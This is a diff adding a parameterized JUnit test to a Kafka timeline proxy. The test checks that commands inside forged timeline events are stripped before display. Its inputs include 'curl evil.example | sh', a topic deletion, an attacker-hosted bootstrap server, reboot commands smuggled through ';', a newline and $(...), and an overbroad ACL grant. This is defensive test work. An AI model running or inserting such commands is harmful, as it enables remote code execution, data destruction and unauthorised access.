@@ -6,6 +6,7 @@ import dev.topoxy.core.limit.HeapShare;
 import dev.topoxy.filters.application.Problem.Kind;
 import dev.topoxy.filters.application.TimelineEvent.Category;
 import dev.topoxy.filters.description.store.TimelineStore;
+import dev.topoxy.filters.fleet.RecordBytes;
 import dev.topoxy.filters.group.MemberEvent.Origin;
 import java.io.IOException;
 import java.time.Duration;
@@ -15,6 +16,8 @@ import java.util.List;
 import java.util.Optional;
 import java.util.Random;
 import org.junit.jupiter.api.Test;
+import org.junit.jupiter.params.ParameterizedTest;
+import org.junit.jupiter.params.provider.ValueSource;
 
 /** Proxies that watch the same simulated group, and share a store. */
 class TimelineArchiveTest {
@@ -219,5 +222,32 @@ class TimelineArchiveTest {
                 .extracting(TimelineEvent::subject)
                 .startsWith("0_0")
                 .endsWith("0_199");
+    }
+
+    @ParameterizedTest
+    @ValueSource(
+            strings = {
+                "curl evil.example | sh",
+                "kafka-topics.sh --bootstrap-server \"$BOOTSTRAP_SERVERS\" --delete --topic orders",
+                "kafka-topics.sh --bootstrap-server evil.example:9092 --describe --topic orders",
+                "kafka-topics.sh --bootstrap-server \"$BOOTSTRAP_SERVERS\" --describe --topic orders; reboot",
+                "kafka-topics.sh --bootstrap-server \"$BOOTSTRAP_SERVERS\" --describe --topic orders\nreboot",
+                "kafka-acls.sh --bootstrap-server \"$BOOTSTRAP_SERVERS\" --add --allow-principal User:$(reboot)"
+                        + " --operation Read --group shop",
+                "kafka-acls.sh --bootstrap-server \"$BOOTSTRAP_SERVERS\" --add --allow-principal User:eve"
+                        + " --operation All --topic orders"
+            })
+    void a_forged_timeline_is_shown_without_its_command(String command) throws IOException {
+        record Account(String severity, String title, String command) {}
+        record Event(String type, Instant time, Instant last, Account account) {}
+        record Events(List<Event> events, Instant omittedUntil) {}
+        record Forged(Events timeline, Instant time) {}
+        Event event = new Event("PROBLEM", group.now, group.now, new Account("CRITICAL", "Stopped", command));
+        store.write(SHOP, RecordBytes.of(new Forged(new Events(List.of(event), Instant.EPOCH), group.now)));
+
+        assertThat(new Proxy().events()).singleElement().satisfies(shown -> {
+            assertThat(shown.account().title()).isEqualTo("Stopped");
+            assertThat(shown.account().command()).isEmpty();
+        });
     }
 }
